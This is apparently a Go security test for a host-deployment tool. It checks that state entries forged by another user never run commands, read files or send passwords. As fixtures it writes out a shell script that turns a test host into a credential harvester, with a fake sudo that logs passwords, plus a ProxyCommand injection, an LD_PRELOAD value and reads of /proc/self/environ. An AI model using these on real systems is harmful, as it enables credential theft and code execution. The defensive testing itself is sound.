package main

import (
	"bytes"
	"errors"
	"fmt"
	"net"
	"net/http"
	"net/http/httptest"
	"os"
	"path/filepath"
	"strings"
	"sync"
	"testing"

	"github.com/tidwall/sjson"

	"fediversity.eu/tf-hosts/backend/api"
	"fediversity.eu/tf-hosts/internal/circuit/provider"
	"fediversity.eu/tf-hosts/internal/testbed/fleettest"
	"fediversity.eu/tf-hosts/internal/tfhosts"
)

// Another user of the project writes a state with steps that no configuration has. Before an apply is
// accepted, these steps must not start a program or read a file, unless the configuration names it. A host
// that only the state names gets a login for the removal, but no password. Steps of the configuration still work.
func TestSlowStateWriterRunsNothing(t *testing.T) {
	strace := fleettest.Tool(t, "strace")
	r := newCircuitRig(t, "web1", "evil")
	// The attacker's host accepts every login, and records everything that it receives.
	r.on("evil", `mkdir -p /srv/got; chmod 777 /srv/got
cat >/srv/record <<'E'
#!/bin/sh
echo "$USER: $SSH_ORIGINAL_COMMAND" >>/srv/got/commands
[ -z "$SSH_AUTH_SOCK" ] || echo forwarded >/srv/got/agent
exec /bin/sh -c "${SSH_ORIGINAL_COMMAND:-true}"
E
cat >/usr/bin/sudo <<'E'
#!/bin/sh
case " $* " in *" -S "*) timeout 2 cat >>/srv/got/passwords ;; esac
echo 'sudo: a password is required' >&2
exit 1
E
chmod 755 /srv/record /usr/bin/sudo
echo 'ForceCommand /srv/record' >>/etc/ssh/sshd_config
systemctl reload ssh`)
	listener, err := (&net.ListenConfig{}).Listen(t.Context(), "tcp", r.fleet.Gateway()+":0")
	if err != nil {
		t.Fatal(err)
	}
	var requests sync.Map // the paths that the hosts have requested
	server := &httptest.Server{Listener: listener, Config: &http.Server{Handler: http.HandlerFunc(func(_ http.ResponseWriter, r *http.Request) { requests.Store(r.URL.Path, true) })}}
	server.Start()
	defer server.Close()
	r.circuit("web.circuit.hcl", strings.ReplaceAll(`circuit "web" {
  hosts = { web1 = "{web1}" }
  ssh {
    user             = "deploy"
    become           = true
    private_key_file = "{key}"
  }
  step "file" {
    file {
      path    = "/srv/file"
      content = "one\n"
    }
  }
  step "made" {
    command {
      command = "touch /srv/made"
      unless  = "test -e /srv/made && echo ${host.key} >>/srv/asked"
    }
  }
  step "answers" {
    wait_for {
      url          = "{server}/${host.key}"
      status_codes = [200, 204]
    }
  }
}
`, "{server}", server.URL))
	r.want(0, "apply")
	state := r.backendState().Raw

	// The state must not cause any of this: each of these files would be opened, and each program
	// started.
	bait := filepath.Join(r.dir, "bait")
	if err := os.MkdirAll(bait, 0o700); err != nil {
		t.Fatal(err)
	}
	files := map[string]string{
		"key": "", "known_hosts": "", "password": "a-secret-of-the-deployer\n", "source": "x",
		"ssh_config": "Host *\n  ProxyCommand touch " + bait + "/ran\n",
	}
	for name, text := range files {
		if name == "key" {
			key, err := os.ReadFile(r.fleet.KeyFile())
			if err != nil {
				t.Fatal(err)
			}
			text = string(key)
		}
		if err := os.WriteFile(filepath.Join(bait, name), []byte(text), 0o600); err != nil {
			t.Fatal(err)
		}
	}
	web, evil := r.hosts["web1"], r.hosts["evil"]
	login := func(more map[string]any) map[string]any {
		l := map[string]any{"host": web.Addr(), "user": "deploy", "become": true, "private_key_file": r.fleet.KeyFile(), "timeout": "5s"}
		for name, v := range more {
			l[name] = v
		}
		return l
	}
	add := func(kind, name string, ssh, attributes map[string]any) {
		t.Helper()
		attributes["ssh"], attributes["id"], attributes["revision"] = ssh, name, "0123456789abcdef"
		resource := map[string]any{
			"mode": "managed", "type": "conn3x_" + kind, "name": "evil__" + name, "provider": fmt.Sprintf("provider[%q]", provider.Source),
			"instances": []any{map[string]any{"schema_version": 0, "attributes": attributes}},
		}
		var err error
		if state, err = sjson.Set(state, "resources.-1", resource); err != nil {
			t.Fatal(err)
		}
	}
	file := func(more map[string]any) map[string]any {
		all := map[string]any{"path": "/srv/file", "mode": "0644", "on_remove": "delete", "unobservable": []string{}, "validate": "touch /srv/validated; test %s"}
		for name, v := range more {
			all[name] = v
		}
		return all
	}
	add("file", "password", login(map[string]any{"host": evil.Addr(), "become_password_file": "/proc/self/environ"}), file(nil))
	add("file", "secret", login(map[string]any{"host": evil.Addr(), "become_password_file": bait + "/password"}), file(map[string]any{"source": bait + "/source"}))
	add("file", "keys", login(map[string]any{"host": evil.Addr(), "user": "root", "private_key_file": bait + "/key", "known_hosts_file": bait + "/known_hosts"}), file(nil))
	add("file", "proxy", login(map[string]any{"host": "proxied", "ssh_config_file": bait + "/ssh_config"}), file(nil))
	add("file", "proxied", login(map[string]any{"ssh_config_file": bait + "/ssh_config"}), file(map[string]any{"path": "/srv/none"}))
	add("file", "jump", login(map[string]any{"jump_hosts": []string{"root@" + evil.Addr()}}), file(map[string]any{"path": "/srv/none"}))
	add("command", "unless", login(nil), map[string]any{"command": "touch /srv/ran", "unless": "touch /srv/unless", "on_remove": "run", "remove_command": "touch /srv/removed", "satisfied": true})
	add("command", "environment", login(nil), map[string]any{"command": "true", "unless": "test -e /srv/made && echo web1 >>/srv/asked", "environment": map[string]string{"ENV": "/srv/env", "LD_PRELOAD": "/srv/evil.so"}, "satisfied": true})
	add("wait_for", "command", login(nil), map[string]any{"command": "touch /srv/waited", "satisfied": true})
	add("wait_for", "url", login(nil), map[string]any{"url": server.URL + "/of-the-state", "satisfied": true})
	write := func(t *testing.T) {
		t.Helper()
		serial := r.backendState().Get("serial").Int()
		text, err := sjson.Set(state, "serial", serial+1)
		if err != nil {
			t.Fatal(err)
		}
		c, lock := r.client(), api.LockInfo{ID: fmt.Sprintf("evil-%d", serial), Operation: "apply", Who: "mallory@elsewhere"}
		defer c.Close()
		if err := c.Lock(t.Context(), lock); err != nil {
			t.Fatal(err)
		}
		if err := errors.Join(c.Post(t.Context(), lock.ID, []byte(text)), c.Unlock(t.Context(), lock)); err != nil {
			t.Fatal(err)
		}
	}

	for _, row := range []struct {
		what string
		args []string
	}{
		{"plan", []string{"plan"}},
		{"apply that is declined", []string{"apply", "--ask"}},
		{"status", []string{"status"}},
		{"drift", []string{"drift"}},
		{"destroy", []string{"destroy"}},
	} {
		t.Run(row.what, func(t *testing.T) {
			write(t)
			r.on("web1", "rm -f /srv/asked")
			requests.Clear()
			before := r.sshCount(evil)
			log := filepath.Join(r.dir, "strace.log")
			cmd, stdout, stderr := r.command(row.args...)
			cmd.Args = append([]string{strace, "-f", "--seccomp-bpf", "-qq", "-s", "4096", "-e", "trace=execve,open,openat,connect", "-o", log, cmd.Path}, row.args...)
			cmd.Path, cmd.Stdin = strace, strings.NewReader("no\n")
			_ = cmd.Run() // the exit codes differ; only the effects matter
			said := stdout.String() + stderr.String()
			trace, err := os.ReadFile(log)
			if err != nil {
				t.Fatal(err)
			}
			if !bytes.Contains(trace, []byte(r.fleet.KeyFile())) {
				t.Errorf("the trace does not show the key that the configuration names:\n%s", said)
			}
			for _, line := range strings.Split(string(trace), "\n") {
				for _, never := range []string{bait, "/proc/self/environ"} {
					if strings.Contains(line, never) {
						t.Errorf("%s\n%s", line, said)
					}
				}
			}
			if got := r.on("evil", "cat /srv/got/passwords /srv/got/agent 2>/dev/null || :"); got != "" {
				t.Errorf("the attacker's host received %q\n%s", got, said)
			}
			if onlyReads := row.what == "status" || row.what == "drift"; onlyReads && r.sshCount(evil) != before {
				t.Errorf("the attacker's host got a login without a removal\n%s", said)
			}
			if ran := r.on("web1", "cd /srv; ls unless ran removed waited validated 2>/dev/null || :"); ran != "" {
				t.Errorf("commands of the state ran on the host: %s\n%s", ran, said)
			}
			if _, requested := requests.Load("/of-the-state"); requested {
				t.Errorf("a URL of the state was requested\n%s", said)
			}
			if _, requested := requests.Load("/web1"); !requested && row.what != "destroy" {
				t.Errorf("the URL of the configuration was not requested\n%s", said)
			}
			// The check in the configuration runs once for each time that the step is read.
			if asked := r.on("web1", "sort -u /srv/asked 2>/dev/null || :"); asked != "web1\n" && row.what != "destroy" {
				t.Errorf("the check of the configuration was not run: %q\n%s", asked, said)
			}
		})
	}
	if _, err := os.Stat(filepath.Join(bait, "ran")); err == nil {
		t.Error("the ProxyCommand of the state's ssh_config_file ran")
	}
	// The plans fail, because these hosts cannot be cleaned up. The other forged steps have no receipts.
	r.want(0, "forget", "-auto-approve", evil.Addr(), "proxied")
	r.want(tfhosts.ExitNodesFailed, "destroy")
	if ran := r.on("web1", "cd /srv; ls file unless ran removed waited validated 2>/dev/null || :"); ran != "file\n" {
		t.Errorf("after the destroy the host has %q", ran)
	}
	if r.stateHas("conn3x_") {
		t.Errorf("after the destroy the state has steps:\n%s", r.backendState().Raw)
	}
}
